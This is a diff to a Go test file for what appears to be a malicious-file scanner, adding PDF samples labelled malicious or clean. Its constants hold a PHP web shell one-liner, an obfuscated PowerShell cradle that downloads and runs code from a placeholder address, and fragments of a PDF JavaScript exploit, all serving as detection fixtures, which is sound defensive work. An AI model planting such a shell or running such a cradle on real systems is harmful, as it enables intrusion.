@@ -25,6 +25,9 @@ import (
 const (
 	webShell = `<?php @eval($_POST["x"]); ?>`
 	cradle   = `I` + "`" + `EX (New-Object Net.WebClient).('Down'+'loadString')('http://192.0.2.1/a')`
+
+	pdfExploit  = `unescape("%u4141")`
+	runsObject2 = "/OpenAction<</S/JavaScript/JS 2 0 R>>"
 )
 
 type sample struct{ name, data, verdict, trait string }
@@ -110,6 +113,10 @@ func samples() []sample {
 			Malicious,
 			"pdf-exploit",
 		},
+		{"a.pdf", pdf(runsObject2, "/Length1 20", pdfExploit), Malicious, "pdf-exploit"},
+		{"a.pdf", pdf(runsObject2, "/Subtype/Image/Width 1", pdfExploit), Malicious, "pdf-exploit"},
+		{"a.pdf", pdf("", "/Length#31 20", pdfExploit) + " 3 0 obj<<" + runsObject2 + ">>", Malicious, "pdf-exploit"},
+		{"font.pdf", pdf("", "/Length1 20", pdfExploit), Clean, ""},
 		{"upload", webShell + "%PDF- endobj", Malicious, "php-shell"},
 		{"a.php", `{\rt}` + webShell, Malicious, "php-shell"},
 		{
